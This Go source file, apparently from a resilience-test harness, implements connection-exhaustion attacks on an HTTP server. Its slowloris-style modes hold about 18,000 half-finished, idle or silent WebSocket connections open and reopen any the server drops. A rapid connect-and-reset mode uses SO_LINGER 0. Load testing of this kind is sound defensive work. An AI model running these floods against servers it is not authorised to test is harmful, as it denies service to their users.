package main

import (
	"context"
	"net"
)

// Attacks by the sheer number of connections, each of which does next to nothing.

// throng is how many connections an attack by their number has: more than the server lets all visitors have.
const throng = 18_000

func (a *attacker) endlessRequests(ctx context.Context) {
	a.occupy(ctx, a.head("POST /api/sessions", "", 1)+"\r\n{")
}

func (a *attacker) endlessHeads(ctx context.Context) { a.occupy(ctx, a.head("GET /", "", 0)) }

func (a *attacker) idleConnections(ctx context.Context) {
	a.occupy(ctx, a.head("GET /healthz", "", 0)+"\r\n")
}

func (a *attacker) silentViewers(ctx context.Context) {
	a.occupy(ctx, a.head("GET "+a.class.path("/live"), "", 0)+
		"Connection: Upgrade\r\nUpgrade: websocket\r\nSec-WebSocket-Version: 13\r\nSec-WebSocket-Key: AAAAAAAAAAAAAAAAAAAAAA==\r\n\r\n")
}

// occupy has a throng of connections say something and no more. For each that the server ends, another one comes at once.
func (a *attacker) occupy(ctx context.Context, say string) {
	crew(ctx, a.throng, func(int) error {
		conn, err := a.say(ctx, say)
		if a.tried(ctx, "connections", err) != nil {
			return err
		}
		defer conn.Close()
		defer context.AfterFunc(ctx, func() { conn.Close() })()
		for heard := make([]byte, 512); err == nil; {
			_, err = conn.Read(heard)
		}
		return nil
	})
}

func (a *attacker) hitAndRun(ctx context.Context) {
	request := a.head("GET /api/scenarios/commit-rule/run", "", 0) + "\r\n"
	crew(ctx, 64, func(int) error {
		conn, err := a.say(ctx, request)
		if a.tried(ctx, "connections", err) != nil {
			return err
		}
		freePortAtOnce(conn)
		return conn.Close()
	})
}

// freePortAtOnce has the system keep nothing of a connection when it is closed.
func freePortAtOnce(conn net.Conn) {
	if tcp, is := conn.(*net.TCPConn); is {
		_ = tcp.SetLinger(0) // else it only takes longer
	}
}
